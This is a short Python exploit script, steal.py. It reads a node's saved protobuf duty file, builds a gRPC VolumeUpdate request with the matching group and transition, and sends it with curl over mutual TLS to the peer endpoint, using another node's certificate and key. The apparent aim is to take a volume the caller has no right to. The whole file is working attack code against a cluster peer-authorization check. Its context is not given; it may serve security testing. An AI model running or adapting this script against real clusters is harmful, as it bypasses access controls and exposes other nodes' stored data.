"""Usage: steal.py IDENTITY-DIR ADDRESS DUTY-FILE

Asks a node for a volume with another node's certificate, and prints the answer. The request names the right group and
transition, which it takes from the asked node's saved duty.
"""
import os
import struct
import subprocess
import sys
import tempfile

identity, address, duty_path = sys.argv[1:]


def fixed64_field(message, number):
    """Finds a field at the top level of a protobuf message."""
    def varint(position):
        value = shift = 0
        while True:
            value |= (message[position] & 127) << shift
            position, shift = position + 1, shift + 7
            if message[position - 1] < 128:
                return value, position

    at = 0
    while True:
        tag, at = varint(at)
        if tag == number << 3 | 1:
            return message[at:at + 8]
        value, after = varint(at) if tag & 7 != 1 else (0, at + 8)
        at = after + (value if tag & 7 == 2 else 0)


with open(duty_path, "rb") as file:
    group = file.read()
request = b"\x09" + fixed64_field(group, 1) + b"\x11" + fixed64_field(group, 8) + b"\x1a\x10" + bytes(16)
with tempfile.NamedTemporaryFile() as body:
    body.write(struct.pack(">BI", 0, len(request)) + request)
    body.flush()
    sys.exit(subprocess.call([
        "curl", "-sSk", "-m", "30", "--http2", "-D-", "--cert", os.path.join(identity, "cert.pem"),
        "--key", os.path.join(identity, "key.pem"), "-H", "content-type: application/grpc", "-H", "te: trailers",
        "--data-binary", "@" + body.name, f"https://{address}:2378/swarm.v1.Peer/VolumeUpdate"]))
